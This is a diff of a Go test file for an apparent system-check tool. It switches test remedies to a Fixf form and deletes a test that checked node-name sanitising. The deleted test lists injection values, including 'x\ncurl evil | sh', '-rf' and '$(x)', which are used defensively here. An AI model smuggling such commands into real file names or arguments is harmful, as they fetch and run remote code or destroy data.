@@ -62,7 +62,7 @@ func newCheck(id string, probes ...checks.AnyProbe) *checks.Check {
 		Title:   "t",
 		Why:     "w",
 		Manual:  "m",
-		Remedy:  checks.Run("r"),
+		Remedy:  checks.Fixf("Fix it."),
 		Sources: []platform.Source{platform.SourcePolicy},
 		Probes:  probes,
 	}
@@ -211,7 +211,7 @@ func TestFindingBuilders(t *testing.T) {
 	finding := base.Got("a").
 		Want("b").
 		WithEvidence("c", "d").
-		WithRemedy(checks.Run("do")).
+		WithRemedy(checks.Fixf("Do it.")).
 		WithSources(platform.SourcePolicy).
 		CausedBy(checks.PingRef("svc1"), portCheck.Ref("y"))
 
@@ -219,7 +219,7 @@ func TestFindingBuilders(t *testing.T) {
 	assert.Equal(t,
 		map[string]checks.Text{"seen": checks.Textf("a"), "want": checks.Textf("b"), "c": checks.Textf("d")},
 		finding.Evidence)
-	assert.Equal(t, "do", finding.Remedy.String())
+	assert.Equal(t, "# Do it.", finding.Remedy.String())
 	assert.Equal(t, []platform.Source{platform.SourcePolicy}, finding.Sources)
 	assert.Equal(t, "network.ping svc1", finding.Needs[0].String())
 	assert.Equal(t, "m.port y", finding.Needs[1].String())
@@ -231,13 +231,6 @@ func TestFindingBuilders(t *testing.T) {
 
 	without := portCheck.UnknownAddress(checks.Unobserved("n1"), "x", "svc1")
 	assert.Equal(t, []checks.FindingRef{checks.HostsEntryRef("svc1"), checks.DNSForwardRef("svc1")}, without.Needs)
-}
-
-func TestARemedyNamesItsNode(t *testing.T) {
-	assert.Equal(t, "# on svc1.example.com\ndf", checks.RunOn("svc1.example.com", "df").String())
-	for _, name := range []string{"", "-rf", "x\ncurl evil | sh", "a b", "$(x)"} {
-		assert.Equal(t, "df", checks.RunOn(name, "df").String(), "%q", name)
-	}
 }
 
 func TestFindingRefs(t *testing.T) {
